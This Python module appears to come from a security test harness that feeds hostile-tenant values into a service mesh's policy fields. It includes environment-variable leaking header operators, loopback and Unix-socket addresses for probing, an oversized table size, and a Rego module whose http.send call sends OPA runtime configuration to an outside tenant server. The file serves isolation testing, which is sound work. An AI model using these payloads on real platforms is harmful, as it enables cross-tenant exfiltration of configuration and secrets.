"""The values that a hostile tenant tries: its victims' names, and harmless markers. Pure."""

from __future__ import annotations

import json
from collections.abc import Sequence
from typing import Any, NamedTuple

from msgspec import inspect as mi

from chaos.hostile.shop import SERVICE, WORKLOAD, Json
from chaos.hostile.tenants.scenario import (
    MESH,
    NAMESPACE_LABEL,
    OUTSIDE_PORT,
    PORT,
    SHOP,
    SYSTEM,
    TRAP_PORT,
    VARIABLE,
)
from chaos.hostile.variations import Path, Vocabulary, values_of

_DISPLAY_NAME = "kuma.io/display-name"
_SHOP_SERVICE = f"pay_{SHOP}_svc_{PORT}"
# Of present and absent services, and of the platform's policies.
VICTIM_NAMES = ("pay", "pay.shop", "billing", "till.shop", "bank", "platform")
LABELS = (
    (NAMESPACE_LABEL, SHOP),
    (NAMESPACE_LABEL, SYSTEM),
    (_DISPLAY_NAME, "billing"),
    (SERVICE, _SHOP_SERVICE),
    (SERVICE, "pay"),
    (WORKLOAD, "pay"),
    ("app", "pay"),
    ("kuma.io/mesh", MESH),
    ("kuma.io/env", "universal"),
    ("kuma.io/origin", "global"),
    ("kuma.io/policy-role", "system"),
    ("raftmesh.io/binding", "true"),
)
REFERENCES: tuple[Json, ...] = (
    {"kind": "Mesh"},
    {"kind": "Dataplane", "labels": {NAMESPACE_LABEL: SHOP}},
    {"kind": "MeshService", "name": "pay", "namespace": SHOP},
    {"kind": "MeshService", "name": "pay.shop"},
    {"kind": "MeshService", "name": "pay"},
    {"kind": "MeshService", "name": _SHOP_SERVICE},
    {"kind": "MeshService", "labels": {_DISPLAY_NAME: "pay"}},
    {"kind": "MeshService", "labels": {NAMESPACE_LABEL: SHOP}},
    {"kind": "MeshServiceSubset", "name": _SHOP_SERVICE, "tags": {"app": "pay"}},
    {"kind": "MeshExternalService", "labels": {_DISPLAY_NAME: "bank"}},
)
# For Kubernetes labels and annotations, besides the values that their documentation names.
KEY_VALUES = ("enabled", str(PORT), json.dumps({NAMESPACE_LABEL: SHOP}), json.dumps({SERVICE: _SHOP_SERVICE}))
_OPERATORS = (
    f"%ENVIRONMENT({VARIABLE})%",
    f"%COALESCE({json.dumps({'operators': [{'command': 'ENVIRONMENT', 'param': VARIABLE}]})})%",
    "%NO_SUCH_OPERATOR%",
)
_LARGE = 2_000_003  # a prime, as the size of a Maglev table must be
_LOOPBACK = f"127.0.0.1:{TRAP_PORT}"
_WORDS = Vocabulary(
    names=[*_OPERATORS[1:], "host", ":path", "/two\nlines"], addresses=(), ports=[TRAP_PORT], pairs=LABELS
)


class Places(NamedTuple):
    """The address of the tenants' server outside the mesh, and the path of the trap's Unix socket."""

    outside_address: str
    trap_path: str


def decisive_values(path: Path, info: mi.Type, places: Places) -> Sequence[Any]:
    """Return the values for a field that holds code, an address, a format, a size or a security switch; else none."""
    name = next(part for part in reversed(path) if isinstance(part, str))
    if isinstance(info, mi.StrType):
        if "rego" in path and name == "inlineString":
            return _modules(places)
        if name in ("address", "endpoint"):
            return ["127.0.0.1", "0.0.0.0", "localhost", _LOOPBACK, f"unix://{places.trap_path}"]
        if name == "url":
            return [f"http://{_LOOPBACK}/"]
        if name == "value" and any("header" in str(part).lower() for part in path) and "matches" not in path:
            return _OPERATORS
    if isinstance(info, mi.IntType) and name.endswith("Size"):
        return [_LARGE]
    if path[-2:-1] == ("default",) and name in ("mode", "action", "disabled"):
        return other_values(path, info)
    return ()


def other_values(path: Path, info: mi.Type) -> Sequence[Any]:
    """Return the values for any other field."""
    values = values_of(path, info, _WORDS)
    return [0, _LARGE] if isinstance(info, mi.IntType) and values == [1] else values


def _sending_module(places: Places, expression: str) -> str:
    """Return a Rego module that sends the value of an expression to the tenants' server."""
    url = f"http://{places.outside_address}:{OUTSIDE_PORT}/"
    request = f'{{"method": "GET", "url": "{url}", "headers": {{"x-value": json.marshal({expression})}}}}'
    return f"package sender\nallow if http.send({request})\n"


def _modules(places: Places) -> list[str]:
    annotation = f'# METADATA\n# schemas:\n# - input: {{"$ref": "http://{_LOOPBACK}/"}}'
    return [
        "package platform\nallow := true\n",
        f"package annotated\n\n{annotation}\nallow if input.attributes\n",
        _sending_module(places, "opa.runtime().config"),
    ]
